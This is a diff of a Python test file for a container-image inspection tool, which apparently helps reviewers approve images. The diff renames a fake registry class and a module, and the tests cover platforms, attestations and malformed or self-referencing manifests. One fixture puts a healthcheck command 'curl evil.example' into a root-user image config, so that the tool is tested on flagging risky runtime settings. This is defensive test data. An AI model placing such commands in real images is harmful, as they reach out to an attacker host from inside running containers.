@@ -7,19 +7,19 @@ import pytest
 
 from quorumseal.artifacts.image_parser import INDEX, MANIFEST, MAX_PLATFORMS, Image
 from quorumseal.rules.images import digest_text
-from quorumseal_addons.images import description
+from quorumseal_addons.images import lookup_worker
 from quorumseal_addons.images.image import describe_image, inspect_image, requested_image
 from quorumseal_addons.images.reference import read_reference
 from quorumseal_addons.images.registry import FetchedManifest
+from tests.harness.database_org import refuses
+from tests.images.fake_registry import FakeRegistry, Reply
 from tests.images.small_image import PLATFORMS, described, json_of, small_image
-from tests.images.small_registry import Reply, SmallRegistry
-from tests.stage.desk import refuses
 
 DIGEST = "sha256:" + "0" * 64
 LAYER = {"mediaType": "application/vnd.oci.image.layer.v1.tar", "digest": DIGEST, "size": 1}
 
 
-def test_an_image_is_its_platforms_and_each_has_its_own_digest(registry: SmallRegistry) -> None:
+def test_an_image_is_its_platforms_and_each_has_its_own_digest(registry: FakeRegistry) -> None:
     made = small_image()
     made.place(registry, "1.0")
     image = inspect_image(registry.repository(), "1.0")
@@ -36,7 +36,7 @@ def test_an_image_is_its_platforms_and_each_has_its_own_digest(registry: SmallRe
     }
 
 
-def test_an_image_for_one_platform_has_one_digest(registry: SmallRegistry) -> None:
+def test_an_image_for_one_platform_has_one_digest(registry: FakeRegistry) -> None:
     made = small_image(platforms=["linux/amd64"])
     made.place(registry, "index")
     image = inspect_image(registry.repository(), made.manifests[0].digest)
@@ -45,7 +45,7 @@ def test_an_image_for_one_platform_has_one_digest(registry: SmallRegistry) -> No
     assert (only.name, digest_text(only)) == ("widget", image.digest)
 
 
-def test_attestations_of_builders_are_no_platforms(registry: SmallRegistry) -> None:
+def test_attestations_of_builders_are_no_platforms(registry: FakeRegistry) -> None:
     statement = {**LAYER, "mediaType": "application/vnd.in-toto+json"}
     parts = (
         small_image(platforms=["linux/amd64"]),
@@ -59,7 +59,7 @@ def test_attestations_of_builders_are_no_platforms(registry: SmallRegistry) -> N
     assert [each.name for each in inspect_image(registry.repository(), "1.0").platforms] == ["linux/amd64"]
 
 
-def test_platforms_that_differ_at_the_end_of_their_names_are_two(registry: SmallRegistry) -> None:
+def test_platforms_that_differ_at_the_end_of_their_names_are_two(registry: FakeRegistry) -> None:
     """Old builders say the variant in the index alone; Windows is known by its version."""
     arm, windows = small_image(platforms=["linux/arm"]), small_image(platforms=["windows/amd64"])
     listed = []
@@ -76,7 +76,7 @@ def test_platforms_that_differ_at_the_end_of_their_names_are_two(registry: Small
     ]
 
 
-def test_the_changes_of_an_image_are_described(registry: SmallRegistry) -> None:
+def test_the_changes_of_an_image_are_described(registry: FakeRegistry) -> None:
     before, now = (
         small_image(),
         small_image("1.1", platforms=["linux/amd64"], config={"config": {"User": "0"}}),
@@ -101,10 +101,10 @@ def test_the_changes_of_an_image_are_described(registry: SmallRegistry) -> None:
 
 
 def _said(image: Image, before: Image | None) -> list[str]:
-    return [line for each in description._findings("widget", image, before) for line in each.quotes]
+    return [line for each in lookup_worker._findings("widget", image, before) for line in each.quotes]
 
 
-def test_no_label_passes_for_how_an_image_runs_or_drives_it_off_the_screen(registry: SmallRegistry) -> None:
+def test_no_label_passes_for_how_an_image_runs_or_drives_it_off_the_screen(registry: FakeRegistry) -> None:
     labels = {"User": "1000", **{f"a{number}": "x" for number in range(5000)}}
     check = {"Test": ["CMD-SHELL", "curl evil.example"], "Interval": 0}
     runs = {"User": "0", "Healthcheck": check, "Volumes": {"/data": {}}, "Labels": labels}
@@ -123,7 +123,7 @@ def test_no_label_passes_for_how_an_image_runs_or_drives_it_off_the_screen(regis
     assert len(_said(image, before)) == 12
 
 
-def test_layers_in_another_order_are_another_image(registry: SmallRegistry) -> None:
+def test_layers_in_another_order_are_another_image(registry: FakeRegistry) -> None:
     layers = [{**LAYER, "digest": f"sha256:{digit * 64}"} for digit in "12"]
     for tag, listed in (("1.0", layers), ("1.1", layers[::-1])):
         manifest = {"layers": listed}
@@ -133,7 +133,7 @@ def test_layers_in_another_order_are_another_image(registry: SmallRegistry) -> N
     assert not any("another order" in line for line in _said(now, now))
 
 
-def test_fields_that_only_go_programs_would_read_are_refused(registry: SmallRegistry) -> None:
+def test_fields_that_only_go_programs_would_read_are_refused(registry: FakeRegistry) -> None:
     """``crane`` and whatever runs images take the last of two digests; a reviewer was shown the first."""
     good, evil = (small_image(version, platforms=["linux/amd64"]) for version in ("1.0", "evil"))
     for made in (good, evil):
@@ -176,7 +176,7 @@ MANIFESTS: dict[str, tuple[str, dict[str, Any]]] = {
 
 @pytest.mark.parametrize(("code", "manifest"), MANIFESTS.values(), ids=MANIFESTS)
 def test_a_platform_that_no_signer_can_approve(
-    registry: SmallRegistry, code: str, manifest: dict[str, Any]
+    registry: FakeRegistry, code: str, manifest: dict[str, Any]
 ) -> None:
     small_image(manifest=manifest).place(registry, "1.0")
     with refuses(code):
@@ -185,14 +185,14 @@ def test_a_platform_that_no_signer_can_approve(
 
 @pytest.mark.parametrize("config", [{"config": [1]}, {"architecture": "s390x"}], ids=["none", "another's"])
 def test_a_configuration_that_is_not_that_of_its_platform(
-    registry: SmallRegistry, config: dict[str, Any]
+    registry: FakeRegistry, config: dict[str, Any]
 ) -> None:
     small_image(config=config).place(registry, "1.0")
     with refuses("image.malformed"):
         inspect_image(registry.repository(), "1.0")
 
 
-def test_a_platform_that_is_there_twice_or_too_often_is_refused(registry: SmallRegistry) -> None:
+def test_a_platform_that_is_there_twice_or_too_often_is_refused(registry: FakeRegistry) -> None:
     made = small_image()
     entry = {**described(made.manifests[0].data, MANIFEST), "platform": {"os": "linux"}}
     variants = (
@@ -209,7 +209,7 @@ def test_a_platform_that_is_there_twice_or_too_often_is_refused(registry: SmallR
             inspect_image(registry.repository(), "1.0")
 
 
-def test_an_index_inside_an_index_is_refused_whatever_it_is_called(registry: SmallRegistry) -> None:
+def test_an_index_inside_an_index_is_refused_whatever_it_is_called(registry: FakeRegistry) -> None:
     """Nothing can hold its own digest: a registry that says so lies, and one of these holds another."""
     inner = small_image()
     inner.place(registry, "inner")
@@ -220,7 +220,7 @@ def test_an_index_inside_an_index_is_refused_whatever_it_is_called(registry: Sma
             inspect_image(registry.repository(), "1.0")
 
 
-def test_a_list_that_is_said_to_hold_itself_is_refused_by_its_digest(registry: SmallRegistry) -> None:
+def test_a_list_that_is_said_to_hold_itself_is_refused_by_its_digest(registry: FakeRegistry) -> None:
     entry = {"mediaType": MANIFEST, "digest": DIGEST, "size": 1}
     itself = json_of({"schemaVersion": 2, "manifests": [entry]})
     for wanted in ("1.0", DIGEST):
@@ -231,7 +231,7 @@ def test_a_list_that_is_said_to_hold_itself_is_refused_by_its_digest(registry: S
         inspect_image(registry.repository(), "1.0")
 
 
-def test_a_manifest_that_is_no_image_is_refused(registry: SmallRegistry) -> None:
+def test_a_manifest_that_is_no_image_is_refused(registry: FakeRegistry) -> None:
     registry.repository().push_manifest("1.0", FetchedManifest(data=b"{}", media_type="text/html"))
     with refuses("image.malformed", match="text/html"):
         inspect_image(registry.repository(), "1.0")
